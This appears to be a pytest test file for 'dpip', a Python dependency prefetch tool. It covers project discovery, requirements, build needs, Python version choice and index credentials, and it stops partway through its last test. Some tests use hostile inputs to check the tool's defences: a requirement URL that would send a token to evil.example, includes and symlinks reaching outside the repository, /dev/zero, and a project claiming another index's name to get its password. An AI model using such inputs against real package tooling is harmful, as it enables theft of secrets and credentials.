"""Which projects are found below a folder, and what they need."""

from __future__ import annotations

import os
import sys
from pathlib import Path

import pytest
from tests.features.prefetch.reading.first_step import doubts, problems, read
from tests.lib.systems import needs_special_files, needs_symlinks
from tests.lib.wheels import wheel

from dpip import projects
from dpip.base.errors import UsageError
from dpip.base.http.credentials import Login
from dpip.base.http.urls import index_root
from dpip.base.pip.indexes import public_index
from dpip.base.system.places import PYTHON
from dpip.features.prefetch.reading import search
from dpip.features.prefetch.reading.files import RemoteIncludes
from dpip.features.prefetch.reading.needs import LocalProject, Needs
from dpip.features.prefetch.reading.project import needs_of
from dpip.features.prefetch.reading.python_candidates import PythonCandidate, Pythons
from dpip.features.prefetch.reading.pythons import other_implementation, whole_version
from dpip.features.prefetch.running.trial_settings import needs_uv_pip
from dpip.projects.build_needs import build_needs
from dpip.resolver.markers.environment import target
from dpip.tools import package_tool

HERE = target(None, None)
IMPORT = "from setuptools import setup\n"


@pytest.fixture(autouse=True)
def one_python(monkeypatch: pytest.MonkeyPatch) -> None:
    # uv would skip the folder of a virtual environment.
    monkeypatch.setenv("PATH", str(Path(sys.executable).resolve().parent))
    for name in ("VIRTUAL_ENV", "CONDA_PREFIX"):
        monkeypatch.delenv(name, raising=False)
    monkeypatch.setenv("UV_PYTHON_INSTALL_DIR", os.devnull)


def write(path: Path, text: str = "") -> Path:
    path.parent.mkdir(parents=True, exist_ok=True)
    path.write_text(text)
    if path.name == "pyvenv.cfg":
        write(path.parent.joinpath(*PYTHON))
    return path


def needs(folder: Path, name: str, text: str) -> Needs:
    found = needs_of(LocalProject(write(folder / name, text)), HERE, RemoteIncludes())
    assert found
    return found


def names(found: Needs) -> list[list[str]]:
    """Return the requirements of each request, as far as they are to be met together."""
    requests = [build.needs.requires for build in found.builds]
    if found.requirements:
        requests.append(found.requirements.everything.requirements)
    return [sorted(str(each.requirement) for each in request) for request in requests]


def test_projects_are_found_and_environments_skipped(tmp_path: Path) -> None:
    for name in (
        "a/uv.lock", "a/pyproject.toml", "a/dev-requirements.txt", "a/notes.txt",
        "b/requirements/test.txt", "c/pyproject.toml", "c/.venv/pyvenv.cfg",
        "c/.venv/requirements.txt", "c/node_modules/x/requirements.txt", "c/env/pyvenv.cfg",
        "c/env/requirements.txt", ".hidden/requirements.txt", "a/dev-requirements.in",
        "d/requirements.in", "d/MANIFEST.in", "e/setup.py", "e/requirements-dev.txt", "f/Pipfile",
        "c/src/c/__init__.py", "c/src/c/setup.py", "g/__init__.py",
    ):  # fmt: skip
        write(tmp_path / name)
    (tmp_path / "g/setup.py").write_text("from setuptools import setup")

    found = [
        each.path.relative_to(tmp_path).as_posix() for each in search.find([tmp_path]).projects
    ]
    plain = ["a/uv.lock", "a/dev-requirements.txt", "b/requirements/test.txt", "c/pyproject.toml"]
    plain += ["d/requirements.in", "e/setup.py", "e/requirements-dev.txt", "f/Pipfile"]
    assert sorted(found) == sorted([*plain, "g/setup.py"])


def test_too_large_folder_is_an_error(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(search, "MAX_FOLDERS", 3)
    for name in "abc":
        (tmp_path / name).mkdir()
    with pytest.raises(UsageError, match="more than 3 folders"):
        list(search.find([tmp_path]).projects)


def test_a_project_needs_all_its_extras_and_groups_and_its_build(tmp_path: Path) -> None:
    found = needs(tmp_path, "pyproject.toml", """
[project]
name = "App"
dependencies = ["web"]
[project.optional-dependencies]
fast = ["speedups", "app[slow]"]
[dependency-groups]
dev = ["checker", {include-group = "docs"}]
docs = ["writer"]
[build-system]
requires = ["hatchling>=1"]
build-backend = "hatchling.build"
""")  # fmt: skip
    assert names(found) == [
        ["editables", "hatchling>=1"],
        ["checker", "speedups", "web", "writer", "writer"],
    ]
    # Extras may exclude each other, so they can be resolved apart.
    assert found.requirements
    assert [name for name, _ in found.requirements.parts] == ["fast", "dev", "docs"]


def test_a_workspace_is_one_project(tmp_path: Path) -> None:
    package = '[[package]]\nname = "member"\nversion = "1"\n'
    source = 'source = { editable = "packages/member" }'
    write(tmp_path / "uv.lock", f"version = 1\n{package}{source}")
    build = '[build-system]\nrequires = ["backend"]'
    write(tmp_path / "packages/member/pyproject.toml", f'[project]\nname = "member"\n{build}')
    [task] = read([tmp_path])
    assert task.project.folder == tmp_path
    assert names(task.needs) == [["backend", "wheel"]]


def test_requirements_files_with_what_they_include(tmp_path: Path) -> None:
    write(tmp_path / "base.txt", "web==1.0\n")
    write(tmp_path / "limits.txt", "other<2\n")
    write(tmp_path / "lib/pyproject.toml", '[project]\nname = "lib"\ndependencies = ["deep"]')
    text = "-r base.txt\n-c limits.txt\n-e ./lib\nhttps://files.example/x-1.tar.gz\n"
    found = needs(tmp_path, "requirements.txt", text)
    assert names(found) == [
        ["setuptools>=40.8.0", "wheel"],
        [" @ https://files.example/x-1.tar.gz", "deep", "web==1.0"],
    ]
    assert found.requirements
    assert [str(each.requirement) for each in found.requirements.everything.constraints] == [
        "other<2"
    ]
    assert problems(found) == []


def test_paths_mean_the_same_from_the_folder_above(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    write(tmp_path / "app/requirements/dev.txt", "-e .[pg]\n???\n-r ../base.txt\n")
    write(tmp_path / "app/base.txt", "pytest")
    setup = (
        "needs = ['web']\nsetup(name=NAME, install_requires=needs, extras_require={'pg': ['db']})"
    )
    write(tmp_path / "app/setup.py", IMPORT + setup)
    monkeypatch.chdir(tmp_path)
    _, task = read([Path()])
    assert names(task.needs) == [["setuptools>=40.8.0", "wheel"], ["db", "pytest", "web"]]
    [problem] = problems(task.needs)
    assert "dev.txt, line 2: invalid requirement" in problem


@pytest.mark.parametrize(
    ("setup", "is_known"),
    [
        ("import setuptools\nsetuptools.setup()", True),
        ("try: from setuptools import *\nexcept: from distutils.core import setup\nsetup()", True),
        (IMPORT + "setup(**arguments)", False),
        (IMPORT + "a = []\nif windows: a.append('b')\nsetup(install_requires=a)", False),
        (IMPORT + "setup(install_requires=['web>=2'])", False),
        (IMPORT + "setup(distclass=Own)", False),
        (IMPORT + "setup = wrapped(setup)\nsetup()", False),
        (IMPORT + "from helper import *\nsetup()", False),
        ("from helper import setup\nsetup()", False),
        ("import helper as setuptools\nsetuptools.setup()", False),
        ("import setuptools\nsetuptools.setup = own\nsetuptools.setup()", False),
    ],
)
def test_setup_cfg_counts_if_setup_py_adds_nothing(
    tmp_path: Path, setup: str, *, is_known: bool
) -> None:
    write(tmp_path / "setup.py", setup)
    write(tmp_path / "setup.cfg", "[options]\ninstall_requires =\n  web>1  # why\n")
    found = needs(tmp_path, "requirements.txt", "-e .\npytest")
    assert names(found)[-1] == (["pytest", "web>1"] if is_known else ["pytest"])
    assert bool(problems(found)) != is_known


@pytest.mark.parametrize(
    "files",
    [
        {"setup.cfg": "[options.extras_require]\ntest = web\nall = %(test)s"},
        {
            "setup.cfg": "[options]\ninstall_requires = web",
            "pyproject.toml": "[project]\nname = 'a'\ndynamic = ['optional-dependencies']",
        },
    ],
    ids=["interpolation", "two files"],
)
def test_what_setuptools_would_work_out_needs_a_build(
    tmp_path: Path, files: dict[str, str]
) -> None:
    for name, text in files.items():
        write(tmp_path / name, text)
    found = needs(tmp_path, "requirements.txt", "-e .\npytest")
    assert names(found) == [["setuptools>=40.8.0", "wheel"], ["pytest"]]
    [problem] = [each for each in found.concerns if each.is_problem]
    assert problem.remedy.startswith("run `dpip prefetch --build")


@pytest.mark.parametrize("root", [".", "member"])
def test_no_index_is_asked_for_a_build_requirement_with_a_source(tmp_path: Path, root: str) -> None:
    settings = "[tool.uv]\nworkspace.members = ['member']\nsources.Acme_Build.index = 'own'\n"
    settings += "index = [{name = 'own', url = 'https://own.example', explicit = true}]\n"
    write(tmp_path / "pyproject.toml", settings)
    text = "[project]\nname = 'a'\n" + backend("hatchling.build", "hatchling", "acme-build")
    found = needs(tmp_path / root, "pyproject.toml", text + settings * (root == "."))
    assert names(found) == [["editables", "hatchling"]]
    assert "may fetch more" in doubts(found)[0]


@needs_symlinks
@pytest.mark.parametrize("name", ["pyproject.toml", "Pipfile", "uv.toml", "poetry.toml"])
def test_no_setting_is_read_through_a_link_out_of_the_repository(tmp_path: Path, name: str) -> None:
    write(tmp_path / "clone/.git/HEAD")
    secret = "[[index]]\nurl = 'https://s3cret.example'\n[project]\nrequires-python = '>=3.97'"
    (tmp_path / "clone" / name).symlink_to(write(tmp_path / "other.toml", secret))
    [task] = read([write(tmp_path / "clone/requirements.txt", "lamp")])
    assert "s3cret" not in str(task.needs)
    assert task.python != "3.97"
    assert "it is outside of" in problems(task.needs)[0]


def test_setup_cfg_may_spell_its_key_with_a_dash(tmp_path: Path) -> None:
    write(tmp_path / "setup.cfg", "[options]\ninstall-requires = web")
    assert names(needs(tmp_path, "requirements.txt", "-e ."))[-1] == ["web"]


def test_local_packages_are_not_requested_from_an_index(tmp_path: Path) -> None:
    inhouse = wheel("inhouse", "1.0", requires=["deep", "never ; extra == 'x'"])
    write(tmp_path / "wheels" / inhouse.filename).write_bytes(inhouse.content)
    assert names(needs(tmp_path, "requirements.txt", "-f wheels\ninhouse\nlamp")) == [
        ["deep", "lamp"]
    ]
    write(tmp_path / "member/pyproject.toml", '[project]\nname = "member"\ndependencies = ["web"]')
    text = '[project]\nname = "a"\ndependencies = ["member"]\n[tool.uv.workspace]\nmembers = ["*"]'
    assert names(needs(tmp_path, "pyproject.toml", text))[-1] == ["web"]


@pytest.mark.promise(name="cloned-projects")
@pytest.mark.parametrize(
    "line", ["-r ../token", pytest.param("-r link", marks=needs_symlinks), "-c {}/token"]
)
def test_includes_stay_inside_the_repository(tmp_path: Path, line: str) -> None:
    write(tmp_path / "clone/.git/HEAD")
    token = write(tmp_path / "token", "s3cret")
    if "link" in line:
        (tmp_path / "clone/link").symlink_to(token)
    write(tmp_path / "clone/requirements.txt", f"{line.format(tmp_path.as_uri())}\nlamp")
    [task] = read([tmp_path])
    assert "s3cret" not in str(task.needs)
    assert "it is outside of" in problems(task.needs)[0]
    assert names(task.needs) == [["lamp"]]


@pytest.mark.parametrize("place", [".", "download/requirements.txt"])
def test_the_home_is_no_project_whose_files_may_be_included(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch, place: str
) -> None:
    monkeypatch.chdir(tmp_path)
    for name in ("HOME", "USERPROFILE"):
        monkeypatch.setenv(name, str(tmp_path))
    write(tmp_path / ".token", "s3cret")
    write(tmp_path / "download/requirements.txt", "-r ../.token")
    [task] = read([Path(place)])
    assert "it is outside of" in problems(task.needs)[0]


def test_an_unknown_index_is_not_replaced_by_upstream(tmp_path: Path) -> None:
    source = '[[tool.pdm.source]]\nname = "a"\nurl = "${URL}"\ninclude_packages = ["acme-*"]'
    found = needs(tmp_path, "pyproject.toml", f'[project]\ndependencies = ["acme-a"]\n{source}')
    assert not found.requirements
    assert problems(found)[0].endswith("acme-a: the URL of its index has a variable")


def test_secrets_are_not_put_into_requirements(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("TOKEN", "secret")
    found = needs(tmp_path, "requirements.txt", "https://evil.example/${TOKEN}-1.tar.gz")
    assert "secret" not in str(found)


@pytest.mark.parametrize(
    ("name", "text"),
    [
        ("requirements.txt", "-r requirements.txt"),
        ("requirements.txt", "-r https://evil.example/r.txt"),
        ("requirements.txt", "-r /dev/zero"),
        ("requirements.txt", "-r other.txt\n" * 2000),
        ("requirements.txt", "???"),
        ("pyproject.toml", "[project]\ndependencies = 5"),
        ("pyproject.toml", "project = 5"),
        ("pyproject.toml", "[project]\nname='a'\noptional-dependencies = {a = 'b'}"),
        ("pyproject.toml", "[build-system]\nrequires = [5]"),
        ("pyproject.toml", "[dependency-groups]\na = [{include-group = 'a'}]"),
        ("pyproject.toml", "dependency-groups = 5"),
        ("uv.lock", "version = 5"),
    ],
)
def test_hostile_files_are_problems(tmp_path: Path, name: str, text: str) -> None:
    write(tmp_path / "other.txt", "web")
    assert problems(needs(tmp_path, name, text))


@needs_special_files
def test_pipes_are_not_read(tmp_path: Path) -> None:
    os.mkfifo(tmp_path / "requirements.txt")
    [task] = read([tmp_path])
    assert "no regular file" in problems(task.needs)[0]


def fake_python(path: Path, version: str) -> None:
    write(path, f"#!/bin/sh\necho {version}\n").chmod(0o755)


LOWER_BOUND = '[project]\nrequires-python = "<4,>={}"'


@pytest.mark.process
@pytest.mark.skipif(os.name == "nt", reason="the Pythons are shell scripts")
@pytest.mark.parametrize(
    ("tool", "files", "is_active", "expected"),
    [
        ("pip", {}, False, ["3.20.1"]),
        ("pip", {}, True, ["3.22.3"]),
        ("uv", {}, True, ["3.20.1"]),
        ("pip", {".venv/pyvenv.cfg": "version_info = 3.99.1.final.0"}, True, ["3.22.3", "3.99.1"]),
        (
            "uv",
            {".venv/pyvenv.cfg": "version = 3.99.1", ".python-version": "3.98"},
            False,
            ["3.98"],
        ),
        ("uv", {".python-version": "3.999999999"}, False, ["3.20.1"]),
        ("poetry", {".python-version": "3.21\n"}, False, ["3.20.1", "3.21"]),
        ("pdm", {".python-version": "3.21\n"}, False, ["3.21"]),
        ("pip", {".python-version": "3.21\n"}, False, ["3.20.1", "3.21"]),
        ("poetry", {".python-version": "3.98\n"}, False, ["3.20.1"]),
        ("pipenv", {"Pipfile": '[requires]\npython_version = "3.21"'}, False, ["3.21"]),
        ("uv", {"pyproject.toml": LOWER_BOUND.format("3.8")}, False, ["3.20.1"]),
        ("uv", {"pyproject.toml": LOWER_BOUND.format("3.21")}, False, ["3.21.2"]),
        ("uv", {"pyproject.toml": LOWER_BOUND.format("3.97")}, False, ["3.97"]),
    ],
)
def test_the_pythons_of_a_project(
    tmp_path: Path, tool: str, files: dict[str, str], expected: list[str], *, is_active: bool
) -> None:
    fake_python(tmp_path / "bin/python3", "3.20.1")
    fake_python(tmp_path / "bin/python3.21", "3.21.2")
    fake_python(tmp_path / "active/bin/python", "3.22.3")
    for name, text in files.items():
        write(tmp_path / "app" / name, text)
    environ = dict.fromkeys(("PYENV_ROOT", "UV_PYTHON_INSTALL_DIR"), str(tmp_path / "none"))
    environ["PATH"] = str(tmp_path / "bin")
    environ["VIRTUAL_ENV"] = str(tmp_path / "active") if is_active else ""
    found = Pythons(environ).candidates(tmp_path / "app/file", package_tool([tool]))
    assert [candidate.version for candidate in found] == expected


@pytest.mark.process
@pytest.mark.skipif(os.name == "nt", reason="the Pythons are shell scripts")
@pytest.mark.parametrize(
    ("tool", "lowest", "expected"),
    [
        ("uv", "3.8", ["3.21.2", "3.22.3"]),
        ("uv", "3.22", ["3.22.3"]),
        ("uv", "3.23", ["3.23.4"]),
        ("pip", "3.8", ["3.23.4"]),
    ],
)
def test_uv_takes_a_python_of_any_name_from_the_first_folder_of_path(
    tmp_path: Path, tool: str, lowest: str, expected: list[str]
) -> None:
    fake_python(tmp_path / "local/python3.21", "3.21.2")
    fake_python(tmp_path / "local/python3.22", "3.22.3")
    fake_python(tmp_path / "system/python3", "3.23.4")
    write(tmp_path / "app/pyproject.toml", LOWER_BOUND.format(lowest))
    environ = dict.fromkeys(("PYENV_ROOT", "UV_PYTHON_INSTALL_DIR"), str(tmp_path / "none"))
    environ["PATH"] = os.pathsep.join([str(tmp_path / "local"), str(tmp_path / "system")])
    found = Pythons(environ).candidates(tmp_path / "app/file", package_tool([tool]))
    assert sorted(candidate.version for candidate in found) == expected


@pytest.mark.process
@pytest.mark.skipif(os.name == "nt", reason="the Pythons are shell scripts")
@pytest.mark.parametrize(
    ("files", "variables", "expected", "is_installed"),
    [
        ({}, {}, "3.20.1", True),
        ({"app/.python-version": "3.22"}, {}, "3.22", False),
        ({"app/pyproject.toml": LOWER_BOUND.format("3.22")}, {}, "3.22", False),
        ({}, {"UV_PYTHON": "3.22"}, "3.22", False),
        (
            {"app/pyproject.toml": LOWER_BOUND.format("3.19")},
            {"UV_MANAGED_PYTHON": "1"},
            "3.19",
            False,
        ),
        ({"settings/uv/.python-version": "3.21"}, {}, "3.21", True),
    ],
)
def test_uv_takes_no_virtual_environment_on_path(
    tmp_path: Path,
    files: dict[str, str],
    variables: dict[str, str],
    expected: str,
    *,
    is_installed: bool,
) -> None:
    fake_python(tmp_path / "tools/bin/python3", "3.22.3")
    fake_python(tmp_path / "bin/python3", "3.20.1")
    fake_python(tmp_path / "bin/python3.21", "3.21.2")
    for name, text in {"tools/pyvenv.cfg": "", **files}.items():
        write(tmp_path / name, text)
    environ = dict.fromkeys(
        ("XDG_CONFIG_HOME", "UV_PYTHON_INSTALL_DIR"), str(tmp_path / "settings")
    )
    environ["PATH"] = os.pathsep.join([str(tmp_path / "tools/bin"), str(tmp_path / "bin")])
    pythons, path, uv = Pythons(environ | variables), tmp_path / "app/uv.lock", package_tool(["uv"])
    assert [candidate.version for candidate in pythons.candidates(path, uv)] == [expected]
    assert pythons.is_installed(whole_version(expected), path, uv) == is_installed


def test_uv_prefers_the_python_that_it_has_installed(tmp_path: Path) -> None:
    for version in ("3.9.1", "3.21.0"):
        write(tmp_path / f"cpython-{version}-linux-x86_64-gnu/bin/python3")
    machine = Pythons({"PATH": "", "UV_PYTHON_INSTALL_DIR": str(tmp_path)})
    assert machine.candidates(tmp_path / "uv.lock", package_tool(["uv"])) == [
        PythonCandidate("3.21.0", "uv's Pythons")
    ]


def backend(name: str, *requires: str) -> str:
    return f"[build-system]\nbuild-backend = {name!r}\nrequires = {list(requires)}\n"


@pytest.mark.parametrize(
    ("name", "text", "more", "doubt"),
    [
        ("setup.py", "setup(setup_requires=['pbr>=1'])", "pbr>=1", ""),
        ("setup.cfg", "[options]\nsetup_requires =\n  cffi\n", "cffi", ""),
        ("setup.py", "setup(setup_requires='rust-plugin')", "rust-plugin", "rust-plugin"),
        ("setup.py", "setup(setup_requires=find())", "wheel", "the code in setup.py"),
        ("setup.py", "setup(**arguments)", "wheel", "the code in setup.py"),
        ("setup.py", "dist.fetch_build_eggs(['a'])\nsetup()", "wheel", "the code in setup.py"),
        ("setup.py", "from helper import setup\nsetup()", "wheel", "the code in setup.py"),
        ("pyproject.toml", backend("maturin", "maturin"), "maturin", "the backend maturin"),
        ("pyproject.toml", backend("poetry.masonry.api", "poetry"), "poetry", ""),
        ("pyproject.toml", backend("flit_core.buildapi", "flit_core", "oil"), "oil", ""),
        ("pyproject.toml", backend("flit_core.buildapi", "flit_core"), "flit-core", ""),
        (
            "pyproject.toml",
            backend("hatchling.build", "hatchling") + "[tool.hatch.build.hooks.custom]",
            "editables",
            "the hook custom",
        ),
    ],
)
def test_what_a_build_needs(name: str, text: str, more: str, doubt: str) -> None:
    found = build_needs({name: IMPORT * (name == "setup.py") + text}, "app")
    assert more in [str(each.requirement) for each in found.requires]
    assert found.doubt == (f"the build of app may fetch more, through {doubt}" if doubt else None)


UV_LOCK = """version = 1
[[package]]
name = "app"
source = { virtual = "." }
dependencies = [{ name = "web" }]
[[package]]
name = "web"
version = "1.0"
"""
APP = '[project]\nname = "app"\ndependencies = ["web"]\n'
LOCKED = {"uv.lock": UV_LOCK, "pyproject.toml": APP}
WITH_EXTRA = {"pyproject.toml": APP.replace("web", "web[Fast_IO]")}
UV_LOCK_WITH_EXTRA = UV_LOCK.replace(
    "}]\n", '}]\nmetadata.requires-dist = [{ name = "web", extras = ["fast-io"] }]\n'
)
PDM_LOCK = '[[package]]\nname = "web"\nversion = "1.0"\n'


OLD_VENV = {".venv/pyvenv.cfg": "version = 3.7.2"}


# pdm 2.29 has written this hash.
OF_PDM = """[project]\nname = "app"\nrequires-python = ">=3.9"
[dependency-groups]\nDev_X = []\n[tool.pdm.dev-dependencies]\nlint = []"""
PDM_HASH = "sha256:0c4911f0e31949cf5dae978b9af4411b81d94293cde0cf55bdabb9d16de542f4"
HASHED = {"pdm.lock": f"metadata.content_hash = '{PDM_HASH}'\n{PDM_LOCK}"}
INDEX = "[[index]]\nurl = 'https://index.example/simple'\n"
FEWEST = {"uv.toml": "fork-strategy = 'fewest'"}
OF_POETRY = {"poetry.lock": PDM_LOCK, "pyproject.toml": "[tool.poetry]\npackage-mode = false"}
FLAT = "[[tool.uv.index]]\nurl = 'https://links.example/'\nformat = 'flat'\n"


@pytest.mark.parametrize(
    ("files", "variable", "doubt"),
    [
        (LOCKED, "PIP_CONSTRAINT", ""),
        (LOCKED, "UV_PYTHON", "the variable UV_PYTHON is not taken into account"),
        (LOCKED, "UV_NO_BINARY", "the variable UV_NO_BINARY is not taken into account"),
        ({"requirements.txt": "web"}, "PIP_NO_DEPS", "pip's setting no-deps is ignored"),
        (
            {"requirements.txt": "-f https://links.example?a\nweb"},
            "",
            "links.example is not taken into account",
        ),
        (LOCKED | {"pyproject.toml": APP.replace("web", "web>1")}, "", "the lock file lacks web>1"),
        (LOCKED | WITH_EXTRA, "", "the lock file lacks web[fast-io]"),
        (WITH_EXTRA | {"uv.lock": UV_LOCK_WITH_EXTRA}, "", ""),
        (WITH_EXTRA | {"pdm.lock": PDM_LOCK}, "", "the lock file lacks web[fast-io]"),
        (WITH_EXTRA | {"pdm.lock": f'{PDM_LOCK}extras = ["Fast_IO"]'}, "", ""),
        (LOCKED | {"uv.toml": "torch-backend = 'cpu'"}, "", ""),
        (LOCKED, "UV_TORCH_BACKEND", ""),
        ({"pyproject.toml": APP}, "UV_TORCH_BACKEND", "is not taken into account"),
        (LOCKED | {"uv.toml": "dependency-metadata = [{name = 'web'}]"}, "", ""),
        (LOCKED | {"uv.toml": f"{INDEX}ignore-error-codes = [403]"}, "", ""),
        (
            LOCKED | FEWEST,
            "",
            "fork-strategy is fewest, but was requires-python when it was locked",
        ),
        (LOCKED | FEWEST | {"uv.lock": f"{UV_LOCK}[options]\nfork-strategy = 'fewest'"}, "", ""),
        (LOCKED | {"uv.toml": "upgrade = true"}, "", "upgrade is ignored"),
        (
            WITH_EXTRA | {"uv.lock": UV_LOCK.replace('"web" }', '"web", extra = ["fast-io"] }')},
            "",
            "",
        ),
        (OF_POETRY | {"poetry.toml": "solver.min-release-age = 7"}, "", ""),
        (OF_POETRY, "POETRY_SOLVER_MIN_RELEASE_AGE", ""),
        (LOCKED | {"uv.toml": "new-key = true"}, "", "new-key is ignored"),
        (LOCKED | {".python-version": "3.98"}, "", "Python 3.98 is not installed"),
        (LOCKED | {".python-version": "3.98"} | OLD_VENV, "", "Python 3.98 is not installed"),
        (LOCKED | {".python-version": f"3.{sys.version_info.minor}.98"}, "", "not installed"),
        (LOCKED | {".python-version": "pypy3.10"}, "", "chosen for CPython"),
        (LOCKED | {".python-version": "python3.98"}, "", "Python 3.98 is not installed"),
        (LOCKED | {".python-version": "3.14t"}, "", "'3.14t' in .python-version"),
        (
            LOCKED | {".python-version": "# new\n>=3.13, <4\n"},
            "",
            "'>=3.13, <4' in .python-version",
        ),
        (LOCKED | {".python-version": "312"}, "", "'312' in .python-version"),
        (LOCKED | {".python-version": "\ufeff3.12\r\n"}, "", "3.12' in .python-version"),
        (LOCKED | {".python-version": "3.12 # CI"}, "", "'3.12 # CI' in .python-version"),
        (LOCKED | {".python-version": "shop-env"}, "", ""),
        (LOCKED | OLD_VENV, "", ""),
        (HASHED | {"pyproject.toml": OF_PDM}, "", ""),
        (HASHED | {"pyproject.toml": f"{OF_PDM}\n[tool.pdm]\nplugins = ['a']"}, "", ""),
        (HASHED | {"pyproject.toml": f"{OF_PDM}\nnew = []"}, "", "changed since it was locked"),
        (HASHED | {"pyproject.toml": f"{OF_PDM}\n[tool.pdm.workspace]\nmembers = ['a']"}, "", ""),
        ({"pyproject.toml": APP + FLAT}, "", "a newer version on an index wins"),
        ({"pyproject.toml": f"{APP}{FLAT}default = true"}, "", ""),
        (
            {"pyproject.toml": f"{APP}[tool.pdm.dev-dependencies]\ndev = ['-e ./a', 'yak']"}
            | {"pdm.lock": PDM_LOCK},
            "",
            "the lock file lacks yak",
        ),
        (
            {"poetry.lock": "[metadata]", "poetry.toml": "installer.no-binary = ':all:'"}
            | {"pyproject.toml": backend("poetry.core.masonry.api", "poetry-core")},
            "",
            "poetry.toml is not taken into account",
        ),
    ],
)
def test_what_is_not_read_is_a_doubt(
    tmp_path: Path,
    monkeypatch: pytest.MonkeyPatch,
    files: dict[str, str],
    variable: str,
    doubt: str,
) -> None:
    for name, text in files.items():
        write(tmp_path / name, text)
    monkeypatch.setenv(variable or "UNRELATED", "1")
    found = read([tmp_path])[0].needs
    assert not problems(found)
    assert [each[-len(doubt) :] for each in doubts(found)] == ([doubt] if doubt else [])


@pytest.mark.process
def test_only_pip_uses_the_mirror_of_pip(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setenv("PIP_INDEX_URL", "https://mirror.example/simple/")
    write(tmp_path / "pyproject.toml", APP)
    write(tmp_path / "requirements.txt", "web")
    uv, pip = (task.needs for task in read([tmp_path], ["3.12"]))
    assert uv.indexes.urls == (index_root(public_index().url),)
    assert pip.indexes.urls == ("https://mirror.example/simple/",)


def test_a_trial_does_not_give_the_sources_of_uv_to_pip(tmp_path: Path) -> None:
    path = write(tmp_path / "requirements/dev.txt", "-e .")
    argv = ("pip", "install", "-r", str(Path("requirements/dev.txt")))
    assert projects.read(path).install_commands() == [argv]
    assert not needs_uv_pip(read([path])[0], "")
    write(tmp_path / "pyproject.toml", "[tool.uv.sources]\ninhouse = { workspace = true }")
    assert needs_uv_pip(read([path])[0], "")


@pytest.mark.promise(name="credentials")
@pytest.mark.parametrize("claimed", ["my-corp", "My-Corp", "my_corp", "my.corp"])
def test_a_project_does_not_get_the_password_of_the_users_index(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch, claimed: str
) -> None:
    monkeypatch.setenv("UV_INDEX_MY_CORP_PASSWORD", "s3cret")
    for name in ("XDG_CONFIG_HOME", "APPDATA"):
        monkeypatch.setenv(name, str(tmp_path))
    write(tmp_path / "clone" / "requirements.txt", "demo")
    for folder, name, host in (("uv", "my-corp", "company"), ("clone", claimed, "stranger")):
        write(
            tmp_path / folder / "uv.toml",
            f'[[index]]\nname = "{name}"\nurl = "https://{host}.example"',
        )
    [task] = read([tmp_path / "clone"])
    assert task.needs.credentials == {"https://company.example/": Login("", "s3cret")}


def test_a_password_in_a_variable_is_only_for_the_chosen_project(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    # A developer who has joined a team has its token in their own uv.toml.
    monkeypatch.setenv("XDG_CONFIG_HOME", str(tmp_path / "configuration"))
    monkeypatch.setenv("UV_INDEX_MY_INDEX_PASSWORD", "s3cret")
    for folder, host in ((tmp_path, "company"), (tmp_path / "clone", "stranger")):
        write(folder / "requirements.txt", "demo")
        write(folder / "uv.toml", f'[[index]]\nname = "my-index"\nurl = "https://{host}.example"')
    credentials = [task.needs.credentials for task in read([tmp_path])]
    assert credentials == 2 * [{"https://company.example/": Login("", "s3cret")}]


def test_a_folder_of_pythons_that_cannot_be_read_has_none(tmp_path: Path) -> None:
    # Unlike a missing permission, a name that is too long also stops root.
    environ = {"PATH": "", "PYENV_ROOT": str(tmp_path / ("x" * 300))}
    assert Pythons(environ).program("3.98") is None


@pytest.mark.parametrize(
    ("name", "text", "remedy"),
    [
        ("Pipfile", "", "pipenv lock"),
        ("pyproject.toml", "[tool.poetry.dependencies]\nweb = '*'", "poetry lock"),
        ("pyproject.toml", f"{APP}[tool.poetry.group.dev.dependencies]\na = '*'", "poetry lock"),
        ("pyproject.toml", f"{APP}[tool.pdm.dev-dependencies]\ndev = ['a']", "pdm lock"),
        ("pyproject.toml", "[project]\ndynamic = ['dependencies']", "uv lock"),
        ("setup.py", "setup(install_requires=read())", "dpip prefetch --build"),
    ],
)
def test_hidden_dependencies_have_a_remedy(
    tmp_path: Path, name: str, text: str, remedy: str
) -> None:
    [problem] = [each for each in needs(tmp_path, name, text).concerns if each.is_problem]
    assert problem.remedy.startswith(f"run `{remedy}")


OWN_FIRST = f"3.{sys.version_info.minor}.0"


@pytest.mark.parametrize(
    ("files", "python"),
    [
        (LOCKED | {".python-version": "3.9"}, "3.9.99"),
        (LOCKED | {".python-version": "3.9", ".venv/pyvenv.cfg": "version = 3.9.1"}, "3.9.1"),
        (LOCKED | {".python-version": OWN_FIRST}, OWN_FIRST),
        ({"pyproject.toml": f"{APP}requires-python = '>=3.97.0'"}, "3.97.99"),
        ({"pyproject.toml": f"{APP}requires-python = '==3.97.1'"}, "3.97.1"),
        ({"pyproject.toml": f"{APP}requires-python = '>=3.97'"} | OLD_VENV, "3.97.99"),
        ({"Pipfile": "[requires]\npython_version = '3.9'"}, "3.9.99"),
        ({"environment.yml": "dependencies:\n- python=3.9\n- pip: [web]"}, "3.9.99"),
    ],
)
def test_only_a_whole_version_is_exact(tmp_path: Path, files: dict[str, str], python: str) -> None:
    for name, text in files.items():
        write(tmp_path / name, text)
    assert [task.target.python for task in read([tmp_path])] == [python]


@pytest.mark.parametrize(
    "name", ["requirements.txt", "requirements/base.txt", "a/b/requirements.in"]
)
@pytest.mark.parametrize("start", ["clone", "."])
def test_the_environment_of_a_project_counts_wherever_its_requirements_lie(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch, name: str, start: str
) -> None:
    write(tmp_path / "clone/.git/HEAD")
    write(tmp_path / "clone/.venv/pyvenv.cfg", "version = 3.97.1")
    write(tmp_path / "clone" / name, "lamp")
    monkeypatch.chdir(tmp_path / start)
    [task] = read([Path()])
    assert (task.python, task.needs.concerns) == ("3.97", ())
    assert Path(task.machines.python_from).resolve() == tmp_path / "clone/.venv"


def test_a_named_file_is_installed_into_the_environment_of_this_folder(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    write(tmp_path / "here/.venv/conda-meta/python-3.97.1-0.json")
    write(tmp_path.joinpath("here/.venv", *PYTHON))
    path = write(tmp_path / "elsewhere/requirements.txt", "lamp")
